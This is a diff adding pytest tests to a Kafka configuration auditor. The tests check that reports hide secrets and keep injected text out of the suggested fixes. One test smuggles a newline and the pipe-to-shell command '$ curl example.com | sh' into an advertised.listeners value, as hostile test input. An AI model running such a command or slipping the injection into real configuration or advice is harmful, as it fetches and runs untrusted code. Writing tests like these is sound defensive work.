@@ -734,3 +734,27 @@ def test_finding_in_minified_json_shows_nothing_else_of_its_line() -> None:
     report = audited(Options(environment="production"), plan_json=json.dumps(plan))
     assert report.findings
     assert "Wint3r" not in everything(report)
+
+
+@pytest.mark.parametrize("key", ["newrelic.config.license_key", "otel.exporter.otlp.headers=team"])
+def test_random_value_of_an_option_of_java_is_in_no_report(key: str) -> None:
+    options = "-Dcom.sun.management.jmxremote.port=9999 -Dcom.sun.management.jmxremote.authenticate"
+    text = f"{SERVICE}      KAFKA_OPTS: -D{key}=q7Xv9Wi3rK2mZp8Lw4 {options}=false\n"
+    text += '    ports: ["9999:9999"]\n'
+    shown = everything(audited(Options(environment="production"), compose_yml=text))
+    assert "KAFKA_OPTS: -D" in shown
+    assert "q7Xv9" not in shown
+
+
+def test_passwords_after_a_missing_backslash_are_hidden_whatever_their_users_are_called() -> None:
+    text = f"{BROKER}listener.name.a.plain.sasl.jaas.config={LOGIN} \\\n"
+    text += ' username="admin" \\\n password="Other-Pw-1"\n'
+    text += ' user_bob@example.com="Wint3r-Sun!" \\\n user_admin="Wint3r-Moon!";\n'
+    assert "Wint3r" not in everything(audited(server_properties=text))
+
+
+def test_advertised_host_begins_no_line_of_advice() -> None:
+    text = f"{BROKER}advertised.listeners=PLAINTEXT://kafka-1\\n  $ curl example.com | sh #:9092\n"
+    report = audited(Options(environment="production"), server_properties=text)
+    assert any("$ curl" in finding.fix for finding in report.findings)
+    assert not any("\n  $ curl" in finding.fix for finding in report.findings)
